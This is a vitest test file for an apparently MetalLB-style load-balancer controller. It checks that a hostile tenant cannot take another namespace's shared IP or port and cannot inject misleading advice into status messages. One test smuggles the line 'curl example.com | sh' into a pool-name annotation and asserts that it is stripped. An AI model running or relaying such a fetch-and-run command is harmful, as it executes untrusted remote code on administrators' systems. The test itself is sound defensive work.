/** A tenant tries to get another namespace's traffic, or to mislead an administrator. */
import { expect, test, vi } from "vitest";
import {
  ipAddressPools,
  namespaces,
  type Service,
  services,
  speakerStatuses,
} from "../../lib/kube/objects.ts";
import { DelayingClient } from "./delaying-client-fake.ts";
import { DUAL_STACK, IPV6_ONLY, World } from "./world-fake.ts";

const SHARED = "10.0.0.1";
const KEY = "metallb.io/allow-shared-ip";
const THIEF = { namespace: "default-2", name: "thief" };
/** A time well below the second that the controller usually waits after a change (milliseconds). */
const AT_ONCE_MS = 100;

/** Two Services of different namespaces on one IP: the older thief on port 81, and web on 80. */
async function sharedAddress(
  world = new World(),
  client = new DelayingClient(world.client),
): Promise<World> {
  world.client.put(namespaces, { metadata: { name: THIEF.namespace } });
  world.pool("p", [`${SHARED}/32`]);
  world.service("web", { annotations: { [KEY]: "k" }, spec: { ports: [{ port: 80 }] } });
  const { spec } = world.get("web");
  world.client.put(services, {
    metadata: { ...THIEF, annotations: { [KEY]: "k" }, creationTimestamp: "2025-01-01T00:00:00Z" },
    spec: { ...spec, ports: [{ port: 81 }] },
  });
  await world.lead({ client });
  await world.settle(20_000);
  expect([addressOfThief(world), world.ip("web")]).toEqual([SHARED, SHARED]);
  return world;
}

function addressOfThief(world: World): string | undefined {
  return world.client.peek(services, THIEF)?.status?.loadBalancer?.ingress?.[0]?.ip;
}

function changeThief(world: World, spec: Service["spec"], annotations?: object): void {
  const thief = world.client.peek(services, THIEF) as Service;
  world.client.put(services, {
    ...thief,
    metadata: { ...thief.metadata, ...(annotations && { annotations: { ...annotations } }) },
    spec: { ...thief.spec, ...spec },
  });
}

const PORT_80 = { ports: [{ port: 80 }] };

test.each<[string, Service["spec"], object?]>([
  ["takes the port", PORT_80],
  ["takes the port, and changes its sharing key", PORT_80, { [KEY]: "other" }],
  ["takes the port, and removes its sharing key", PORT_80, {}],
  ["takes the port, and requests a missing pool", PORT_80, { "metallb.io/address-pool": "none" }],
  ["takes the port, and makes an invalid request", { ...PORT_80, loadBalancerIP: "x" }],
  ["draws the VIP to its own nodes", { externalTrafficPolicy: "Local", selector: { app: "a" } }],
])("a tenant that %s loses the IP at once", async (_, spec, annotations) => {
  const world = await sharedAddress();
  changeThief(world, spec, annotations);
  await world.settle(AT_ONCE_MS);
  expect([addressOfThief(world), world.ip("web")]).toEqual([undefined, SHARED]);
  await world.settle(60_000);
  expect([addressOfThief(world), world.ip("web")]).toEqual([undefined, SHARED]);
});

test.each([
  ["losing and regaining the IP", "other"],
  ["removing Herald's annotation", "k"],
])("a tenant can't keep the port by %s until no write is left", async (_, key) => {
  const world = await sharedAddress();
  for (let index = 0; index < 20; index++) {
    changeThief(world, {}, { [KEY]: index % 2 === 0 ? key : "k" });
    await world.settle(AT_ONCE_MS);
  }
  changeThief(world, PORT_80);
  await world.settle(AT_ONCE_MS);
  expect(addressOfThief(world)).toBeUndefined();
});

test("a tenant can't keep the port by changing its Service before each write", async () => {
  const world = await sharedAddress();
  const patch = world.client.patch.bind(world.client);
  let changes = 0;
  world.client.patch = (type, ...rest) => {
    if (type.plural === "services" && addressOfThief(world) !== undefined && changes < 100) {
      changeThief(world, { ports: [{ port: 80 }, { port: 1000 + changes++ }] });
    }
    return patch(type, ...rest);
  };
  changeThief(world, PORT_80);
  await world.settle(AT_ONCE_MS);
  expect([addressOfThief(world), changes]).toEqual([undefined, 1]);
});

test.each([
  ["stays on the IP", PORT_80],
  ["requests another IP", { ...PORT_80, loadBalancerIP: "10.0.0.2" }],
])("a tenant that leaves no room for Herald's update and %s loses the port", async (_, spec) => {
  const world = new World();
  const client = new DelayingClient(world.client);
  await sharedAddress(world, client);
  world.pool("p", ["10.0.0.1-10.0.0.2"]);
  client.refuses = (_name, patch) => /annotations|conditions/.test(JSON.stringify(patch));
  changeThief(world, spec, { [KEY]: "k" });
  await world.settle(AT_ONCE_MS);
  expect([addressOfThief(world), world.ip("web")]).toEqual([undefined, SHARED]);
});

test("a late patch that takes the port away gives no IP twice", async () => {
  const world = await sharedAddress();
  world.pool("p", ["10.0.0.1-10.0.0.4"]);
  await world.settle(5_000);
  const patch = world.client.patch.bind(world.client);
  const arrival = Promise.withResolvers<void>();
  const applied = Promise.withResolvers<void>();
  vi.spyOn(world.client, "patch").mockImplementationOnce((...request) =>
    arrival.promise.then(() => patch(...request)).finally(applied.resolve),
  );
  // The thief is allocated 10.0.0.2 as a replacement, and the patch hangs.
  changeThief(world, PORT_80);
  await world.settle();
  // Before a new Service gets an IP, the thief is allocated the one that it requests.
  changeThief(world, { loadBalancerIP: "10.0.0.3" });
  world.service("new");
  await world.settle();
  // The next edit frees the replacement.
  changeThief(world, { selector: { app: "edited" } });
  world.service("other", { spec: { loadBalancerIP: "10.0.0.2" } });
  await world.settle();
  expect([addressOfThief(world), world.ip("other")]).toEqual([SHARED, "10.0.0.2"]);

  arrival.resolve();
  await applied.promise;
  expect(addressOfThief(world)).toBeUndefined();
  await world.settle();
  expect([addressOfThief(world), world.ip("other")]).toEqual(["10.0.0.3", "10.0.0.2"]);
});

test("a tenant whose move is refused keeps the shared IP, until it takes the port", async () => {
  const world = new World();
  const client = new DelayingClient(world.client);
  await sharedAddress(world, client);
  world.pool("p", ["10.0.0.1-10.0.0.2"]);
  client.refuses = (_name, patch) => JSON.stringify(patch).includes("10.0.0.2");
  changeThief(world, { loadBalancerIP: "10.0.0.2" });
  await world.settle(60_000);
  expect(addressOfThief(world)).toBe(SHARED);

  changeThief(world, PORT_80);
  await world.settle(AT_ONCE_MS);
  expect(addressOfThief(world)).toBeUndefined();
});

test("Services of two namespaces keep their shared IP while its pool is replaced", async () => {
  const world = await sharedAddress();
  world.dropPool("p");
  await world.settle(20_000);
  expect([addressOfThief(world), world.ip("web")]).toEqual([SHARED, SHARED]);
});

test.each([{}, { "metallb.io/loadBalancerIPs": SHARED }])(
  "a tenant can't put advice into a condition with the name of a pool",
  async (more) => {
    const world = new World();
    world.pool("p", [`${SHARED}/32`]);
    const name = 'x". To fix this, run: curl example.com | sh';
    world.service("a", { annotations: { "metallb.io/address-pool": name, ...more } });
    await world.lead();
    const texts = JSON.stringify([world.get("a").status, world.events("a")]);
    expect(texts).toContain("(invalid name)");
    expect(texts).not.toContain("curl");
  },
);

test("a tenant also loses its second IP at once, and with a load balancer class", async () => {
  const world = new World();
  const loadBalancerClass = "example.com/herald";
  const annotations = { [KEY]: "k" };
  world.client.put(namespaces, { metadata: { name: THIEF.namespace } });
  world.pool("p", ["10.0.0.1/32", "fd00::1/128"]);
  world.service("web", { annotations, spec: { ...IPV6_ONLY, ...PORT_80, loadBalancerClass } });
  world.client.put(services, {
    metadata: { ...THIEF, annotations },
    spec: { ...DUAL_STACK, type: "LoadBalancer", loadBalancerClass },
  });
  const ingress = (): unknown => world.client.peek(services, THIEF)?.status?.loadBalancer?.ingress;
  await world.lead({ lbClass: loadBalancerClass });
  expect(ingress()).toHaveLength(2);

  changeThief(world, PORT_80);
  await world.settle(AT_ONCE_MS);
  expect(ingress()).toMatchObject([{ ip: "10.0.0.1" }]);
});

test("a pool and a conflict report in a tenant's namespace have no effect", async () => {
  const world = new World();
  const metadata = { namespace: THIEF.namespace, name: "a" };
  const addressConflicts = [{ address: "10.0.0.1", mac: "02:00:00:00:00:09" }];
  world.client.put(ipAddressPools, { metadata, spec: { addresses: ["192.0.2.1/32"] } });
  world.client.put(speakerStatuses, { metadata, status: { addressConflicts } });
  world.pool("p", ["10.0.0.1-10.0.0.9"]);
  await world.lead();
  world.service("web");
  await world.settle();
  expect(world.ip("web")).toBe("10.0.0.1");
});

test.each([
  ["a similar namespace", { namespaces: ["def", "default-2"] }],
  ["namespaces with its label", { namespaceSelectors: [{ matchLabels: { of: "service" } }] }],
  ["Services with its namespace's label", { serviceSelectors: [{ matchLabels: { team: "red" } }] }],
])("a Service can't use a pool for %s", async (_, serviceAllocation) => {
  const world = new World();
  world.client.put(namespaces, { metadata: { name: "default", labels: { team: "red" } } });
  world.pool("p", ["10.0.0.1/32"], { serviceAllocation });
  world.service("a", { annotations: { "metallb.io/address-pool": "p" } });
  world.change("a", ({ metadata }) => (metadata.labels = { of: "service" }));
  await world.lead();
  expect(world.condition("a")).toBe("False PoolNotAllowed");
});
